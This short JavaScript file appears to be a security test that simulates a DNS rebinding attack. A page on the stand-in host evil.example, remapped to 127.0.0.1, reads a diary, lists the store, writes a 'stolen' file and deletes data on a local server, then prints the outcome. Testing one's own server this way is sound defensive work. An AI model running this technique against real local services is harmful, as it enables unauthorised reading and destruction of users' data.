// DNS rebinding: a page of another site whose name has come to lead to our server. To the browser its requests stay within
// one origin. Prints what the page's script achieved, as JSON.
import { base, withPage } from './browser.mjs';

const site = `http://evil.example:${new URL(base).port}`;

async function attack() {
  const ask = async (method, path, body) => {
    const answer = await fetch(path, { method, body, headers: { 'Content-Type': 'text/plain' } });
    return { status: answer.status, text: await answer.text() };
  };
  return {
    read: await ask('GET', '/store/diary?raw'), list: await ask('GET', '/store'), put: await ask('PUT', '/store/stolen', 'owned'),
    remove: await ask('DELETE', '/store/diary'),
  };
}

await withPage('MAP * 127.0.0.1', {}, async (page) => {
  // The first answer came from the other site, before its name was changed.
  await page.route(`${site}/page`, (route) => route.fulfill({ contentType: 'text/html', body: '<title>a harmless page</title>' }));
  await page.goto(`${site}/page`);
  console.log(JSON.stringify(await page.evaluate(attack)));
});
